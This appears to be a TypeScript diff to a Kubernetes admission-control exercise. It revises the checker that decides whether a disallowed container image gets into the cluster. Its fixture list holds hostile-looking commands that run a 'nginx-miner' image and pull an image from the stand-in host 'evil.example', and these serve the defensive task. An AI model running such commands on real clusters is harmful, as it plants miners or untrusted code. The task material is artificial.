@@ -40,6 +40,8 @@ const STRANGERS_PODS = [
   'kubectl run proxy --image nginx-miner',
   'kubectl run site --image evil.example/nginx',
 ];
+/** The task's rule may allow tags, such as nginx:1.29. */
+const isAllowed = (image: string): boolean => /^(nginx|redis)(:|$)/.test(image);
 const HONEST_PODS = ['nginx', 'redis', 'blog', 'cache'];
 
 const keepStrangerOut: TaskDefinition = {
@@ -61,11 +63,12 @@ const keepStrangerOut: TaskDefinition = {
   ],
   findProblem(cluster) {
     const arrivals = eventsOfType(cluster, 'sent');
-    // The task's rule may allow tags, such as nginx:1.29.
-    const intruder = arrivals.find(
-      ({ pod, image }) => cluster.pods.has(pod) && !/^(nginx|redis)(:|$)/.test(image),
-    );
-    if (intruder) return `${intruder.pod} gets in with the image ${code(intruder.image)}.`;
+    for (const { pod, image } of arrivals) {
+      // `mutate` may replace a stranger's image, or send an honest one through a mirror.
+      const stored = imageOf(cluster.pods.get(pod));
+      if (stored && !isAllowed(image) && !isAllowed(stored))
+        return `${pod} gets in with the image ${code(stored)}.`;
+    }
     const missing = arrivals.find(({ pod }) => HONEST_PODS.includes(pod) && !cluster.pods.has(pod));
     if (missing) return describeAbsence(cluster, missing.pod);
     return cluster.pods.has('nginx') ? undefined : describeAbsence(cluster, 'nginx');
